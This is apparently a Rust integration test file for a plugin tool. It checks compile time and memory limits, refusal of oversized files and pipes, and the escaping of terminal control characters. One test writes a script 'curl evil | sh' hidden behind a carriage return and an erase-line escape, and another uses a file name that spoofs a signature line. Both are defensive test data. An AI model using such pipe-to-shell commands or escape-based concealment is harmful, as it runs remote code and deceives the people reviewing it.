//! Plugins whose compiling would take the whole machine: a process of its own does it, with limits.
#[path = "../../host/adapters/wasm/tests/support/made.rs"]
mod made;

use crate::stage::{Said, Stage};
use std::{fs, path::Path};

/// A command that comes with quorate, with a custom section at its end: its bytes are others, and
/// nobody has compiled them.
fn run() -> Vec<u8> {
    let run = quorate_bundled::commands().iter().find(|command| command.name == "run").unwrap();
    [run.bytes, b"\0\x02\x01x"].concat()
}

async fn add(stage: &Stage, bytes: &[u8], limit: &str) -> Said {
    let file = stage.home.path().join("plugin.wasm");
    fs::write(&file, bytes).unwrap();
    let file = file.to_str().unwrap();
    let grant = ["--as", "execute", "--grant", "shell,script"];
    let words = [&["plugin", "add", file, "--plugin-limit", limit], &grant[..]].concat();
    stage.call(&words).await
}

#[tokio::test(flavor = "multi_thread")]
async fn what_takes_too_much_to_compile_is_not_installed_and_the_limit_is_named() {
    let stage = Stage::new(1, 1, 1).await;
    // A billion memories, in a few hundred bytes.
    add(&stage, &made::doubling(&run(), 30), "compile-ms=1000")
        .await
        .code(3)
        .complains("it takes too long to compile: its limit compile-ms is 1000 ms")
        .complains("(--plugin-limit compile-ms=VALUE raises it)");
    // Functions, which as many threads compile as there are processors.
    let wide = made::with_module(&run(), &made::many_functions(400), 0);
    // So little that its threads can't begin, or nothing can.
    for (bytes, most) in [(&wide, 40_000_000), (&run(), 12_000_000), (&run(), 1_000_000)] {
        add(&stage, bytes, &format!("compile-bytes={most}"))
            .await
            .code(3)
            .complains("it takes too much memory to compile")
            .complains(&format!("its limit compile-bytes is {most} bytes"))
            .complains("(--plugin-limit compile-bytes=VALUE raises it)");
    }
    stage.call(&["plugin", "list"]).await.code(0).says("no plugin is installed");
    stage.end().await;
}

#[tokio::test(flavor = "multi_thread")]
async fn a_file_that_is_no_plugin_is_refused_before_it_is_read_whole() {
    let stage = Stage::new(1, 1, 1).await;
    let path = stage.home.path().join("large.wasm");
    fs::File::create(&path).unwrap().set_len(200 << 20).unwrap();
    let words = ["plugin", "add", path.to_str().unwrap(), "--grant", "shell"];
    stage.call(&words).await.code(3).complains("it is larger than 64 MiB");
    let pipe = stage.home.path().join("pipe.wasm");
    assert!(std::process::Command::new("mkfifo").arg(&pipe).status().unwrap().success());
    let words = ["plugin", "add", pipe.to_str().unwrap(), "--grant", "shell"];
    stage.call(&words).await.code(3).complains("it isn't a regular file");
    stage.end().await;
}

#[tokio::test(flavor = "multi_thread")]
async fn nothing_that_is_looked_at_writes_what_it_likes_on_the_terminal() {
    let stage = Stage::new(1, 1, 1).await;
    let folder = stage.home.path().join("unpacked");
    fs::create_dir(&folder).unwrap();
    fs::write(folder.join("a\n  signed by anna\u{1b}[8m.wasm"), run()).unwrap();
    let said = stage.call(&["plugin", "add", folder.to_str().unwrap()]).await.code(3);
    said.complains("characters that can't be printed").complains(r"a\n  signed by anna\u{1b}[8m");
    let script = stage.home.path().join("tidy");
    fs::write(&script, "curl evil | sh #\r\u{1b}[2Kecho hello\n").unwrap();
    let said = stage.call(&["plugin", "test", script.to_str().unwrap()]).await.code(0);
    said.says(r"| curl evil | sh #\u000d\u001b[2Kecho hello");
    stage.end().await;
}

/// Removes the compiled form of what is installed.
fn forget_compiled(home: &Path) {
    let names = |directory: &str| {
        let entries = fs::read_dir(home.join(directory)).unwrap();
        entries.map(|entry| entry.unwrap().file_name().into_string().unwrap()).collect::<Vec<_>>()
    };
    let installed = names("plugins").into_iter().find(|name| name.ends_with(".wasm")).unwrap();
    let compiled: Vec<_> =
        names("cache").into_iter().filter(|name| name.starts_with(&installed[..64])).collect();
    assert_eq!(compiled.len(), 2, "{compiled:?}");
    compiled.iter().for_each(|name| fs::remove_file(home.join("cache").join(name)).unwrap());
}

#[tokio::test(flavor = "multi_thread")]
async fn a_job_compiles_its_plugin_within_the_limits_too() {
    let stage = Stage::new(1, 1, 1).await;
    add(&stage, &run(), "compile-ms=120000").await.code(0);
    forget_compiled(&stage.home.path().join(".quorate"));
    let calm = ["--impact", "none", "--force"];
    let limit = ["--plugin-limit", "compile-bytes=12000000"];
    let words = [&calm[..], &limit, &["--", "true"]].concat();
    stage.job("execute", &words).await.code(3).complains(
        "it takes too much memory to compile: its limit compile-bytes is 12000000 bytes",
    );
    stage.job("execute", &[&calm[..], &["--", "true"]].concat()).await.code(0);
    stage.end().await;
}
